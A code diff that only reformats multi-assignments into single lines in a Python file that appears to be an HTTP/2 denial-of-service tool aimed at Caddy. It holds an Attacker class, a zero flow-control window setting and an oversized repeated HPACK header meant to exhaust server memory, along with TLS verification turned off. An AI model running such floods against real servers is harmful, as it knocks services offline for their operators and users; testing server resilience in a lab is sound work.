@@ -23,13 +23,19 @@ from typing import NamedTuple
 
 TARGET_PREFIXES = ("192.88.99.", "3ffe:1:")
 BYTES_PER_S = 125_000
-PACKET_BYTES, TCP_HANDSHAKE_BYTES, TLS_HANDSHAKE_BYTES = 52, 170, 700
+PACKET_BYTES = 52
+TCP_HANDSHAKE_BYTES = 170
+TLS_HANDSHAKE_BYTES = 700
 DURATION_MAX_S = 600.0
 STREAMS = 250
 """The most concurrent requests that Caddy allows on a connection."""
 PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
-HEADERS, RESET, SETTINGS, GOAWAY = 1, 3, 4, 7
-END_STREAM, END_HEADERS = 1, 4
+HEADERS = 1
+RESET = 3
+SETTINGS = 4
+GOAWAY = 7
+END_STREAM = 1
+END_HEADERS = 4
 NO_WINDOW = b"\0\4\0\0\0\0"
 """The setting that allows the server to send no byte of any response's body."""
 STORED_HEADER, REPEATED_HEADER = b"\x40\x01x\x7f\x88\x1d" + b"a" * 3847, b"\xbe"
@@ -112,11 +118,15 @@ class Attacker:
     def __init__(self, flood: Flood, address: str, port: int, host: str, sources: list[str]) -> None:
         self.counts: Counter[str] = Counter()
         self.has_ramped_up = asyncio.Event()
-        self._flood, self._target, self._host = flood, (address, port), host
+        self._flood = flood
+        self._target = (address, port)
+        self._host = host
         self._sources = itertools.cycle(sources)
-        self._due_s, self._opening = 0.0, asyncio.Lock()
+        self._due_s = 0.0
+        self._opening = asyncio.Lock()
         self._context = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
-        self._context.check_hostname, self._context.verify_mode = False, ssl.CERT_NONE
+        self._context.check_hostname = False
+        self._context.verify_mode = ssl.CERT_NONE
         self._context.set_alpn_protocols(["http/1.1"] if flood.is_websocket else ["h2", "http/1.1"])
 
     async def keep_connection(self) -> None:
@@ -152,7 +162,8 @@ class Attacker:
                     self.counts["requests"] += 1
 
     async def _connect(self) -> None:
-        flood, is_tls = self._flood, self._target[1] == 443
+        flood = self._flood
+        is_tls = self._target[1] == 443
         async with self._opening:  # Otherwise all handshakes would come before the first request.
             await self._pace(TCP_HANDSHAKE_BYTES + TLS_HANDSHAKE_BYTES * is_tls)
         self._count_attempt()
